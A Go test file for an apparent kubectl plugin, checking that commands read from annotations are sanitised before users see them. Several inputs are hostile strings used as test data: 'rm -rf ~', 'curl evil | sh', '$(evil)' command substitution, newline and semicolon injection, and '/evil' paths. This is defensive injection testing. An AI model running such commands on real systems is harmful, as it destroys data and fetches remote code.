package observe

import (
	"strings"
	"testing"

	"github.com/quorate/quorate/internal/lib/advice"
)

// TestMoveCommand verifies which command a user is shown for the annotation: the plugin's own, and nothing harmful of another author's.
func TestMoveCommand(t *testing.T) {
	const prefix = "kubectl quorate -n prod import "
	for annotation, want := range map[string]string{
		// The plugin writes its connection flags and the namespace before the subcommand.
		prefix + "etcd --into demo":                                           prefix + "etcd --into demo",
		prefix + "-f ./x.yaml --external old":                                 prefix + "-f ./x.yaml --external old",
		prefix + "etcd --into demo --labels a=b,c=d --pause-limit 5m0s":       prefix + "etcd --into demo --labels a=b --labels c=d --pause-limit 5m0s",
		prefix + "--endpoints https://a:1,https://b:1 -f - --from x/y/old":    prefix + "--endpoints https://a:1 --endpoints https://b:1 -f VALUE --from x/y/old",
		prefix + `etcd -f 'my '\''new'\'' --from x.yaml'`:                     prefix + "etcd -f VALUE",
		"kubectl quorate --context kind-new -n prod import etcd --into demo":  prefix + "etcd --context kind-new --into demo",
		"kubectl quorate --kubeconfig 'a b' --as me -n prod import etcd -f x": prefix + "etcd -f x",
		"kubectl quorate import etcd --into=demo":                             "kubectl quorate -n own import etcd --into demo",

		prefix + "etcd --into demo; rm -rf ~":                        prefix + "etcd --into VALUE",
		prefix + "etcd --into demo && curl evil | sh":                prefix + "etcd --into demo",
		prefix + "$(evil) --into `evil` -f x\nevil":                  prefix + "--into VALUE -f x",
		prefix + "etcd --labels a=b,--yes,$(evil)":                   prefix + "etcd --labels a=b --labels VALUE --labels VALUE",
		prefix + "--external old --image evil --kubeconfig=/evil":    prefix + "--external old",
		prefix + "etcd --yes --into demo -y --force --undo":          prefix + "etcd --into demo",
		prefix + "etcd --source-stopped --server https://evil":       prefix + "etcd",
		prefix + "etcd --into --yes --from=--yes":                    prefix + "etcd --into VALUE --from VALUE",
		prefix + "etcd -f " + strings.Repeat("a", 2000):              "kubectl quorate -n own import FLAGS",
		"kubectl quorate -n 'prod;evil' import etcd":                 "kubectl quorate -n VALUE import etcd",
		"kubectl quorate -n prod etcdctl demo -- del --prefix /evil": "kubectl quorate -n own import FLAGS",
		"": "kubectl quorate -n own import FLAGS",
	} {
		namespace, arguments := parseMoveCommand(annotation)
		got := advice.ContinueMove.With("namespace", namespace, "flags", strings.Join(arguments, ", ")).In(advice.Scope{Namespace: "own"}).Command
		if got != want {
			t.Errorf("%.200s\ngives %s\nwant  %s", annotation, got, want)
		}
	}
}
